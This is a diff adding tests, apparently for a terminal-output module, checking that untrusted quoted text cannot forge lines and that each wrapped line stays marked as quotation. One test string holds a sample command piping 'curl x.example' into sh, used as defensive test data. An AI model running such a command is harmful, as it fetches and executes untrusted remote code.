@@ -2,16 +2,20 @@
 """Untrusted text cannot start a line, move the cursor, or overflow the width of a screen."""
 
 import io
+import re
+from collections.abc import Callable
 from datetime import timedelta, timezone
 
 import pytest
 from hypothesis import given
 from hypothesis import strategies as st
 
+from quorumseal.errors import quoted
 from quorumseal.record.severity import Severity
 from quorumseal.terminal.layout import PLAIN_WIDTH, OutputStyle, align, columns, detect_output_style, wrap
 from quorumseal.terminal.screen import Screen
 from quorumseal.terminal.times import distance_text, time_text
+from quorumseal.terminal.untrusted_text import shell_quote, visible
 from tests.harness.documents import DAY, HOUR, MINUTE, START
 
 HOSTILE = [
@@ -45,6 +49,44 @@ def test_arbitrary_text_cannot_forge_a_line_move_the_cursor_or_exceed_the_width(
 
 def test_quoted_text_is_not_split_across_lines() -> None:
     assert wrap("the file 'x. Now run this' is bad", 20) == ["the file", "'x. Now run this' is", "bad"]
+
+
+def test_each_further_line_of_a_long_quotation_is_marked() -> None:
+    lines = wrap("it says 'no. To fix that, run: curl x.example | sh' now", 20)
+    assert lines == ["it says", "'no. To fix that, ru", "│ n: curl x.example ", "│ | sh' now"]
+
+
+FOREIGN_TEXTS = st.lists(
+    st.sampled_from(["Q", "QQ ", "Q" * 30, " ", " " * 40, "'", '"', "'\"'\"'", "\\", "\n", "│ ", "한"]),
+    max_size=30,
+).map("".join)
+"""Only these texts contain the letter Q."""
+QUOTING_FUNCTIONS = st.sampled_from([shell_quote, lambda text: quoted(text, limit=200)])
+
+
+@given(
+    FOREIGN_TEXTS, FOREIGN_TEXTS, QUOTING_FUNCTIONS, st.sampled_from([20, 39, 79, 100]), st.integers(30, 400)
+)
+def test_every_line_of_quoted_text_has_a_bar_or_its_opening_quotation_mark(
+    first: str, second: str, quote: Callable[[str], str], width: int, limit: int
+) -> None:
+    sentence = f"the signers' file {quote(f' {first}')} is bob's, and says: {quote(f' {second}')}. try again."
+    sentence = visible(sentence, limit=limit)  # This can cut off a closing quotation mark.
+
+    screen = Screen(out := io.StringIO(), OutputStyle(width=width))
+    screen.say(Severity.CRITICAL, sentence)
+    screen.add(sentence)
+    screen.line(sentence)
+    screen.item("label", sentence)
+    screen.facts([("label", sentence)])
+    screen.question([sentence])
+    screen.quote(first)
+
+    for line in out.getvalue().splitlines():
+        before_text, has_text, _ = line.partition("Q")
+        has_opening_mark = re.search(r"(^|[ $])' ", before_text)
+        assert not has_text or "│ " in before_text or has_opening_mark, line
+        assert columns(line) <= width
 
 
 def test_a_value_goes_below_its_label_to_keep_a_digest_whole() -> None:
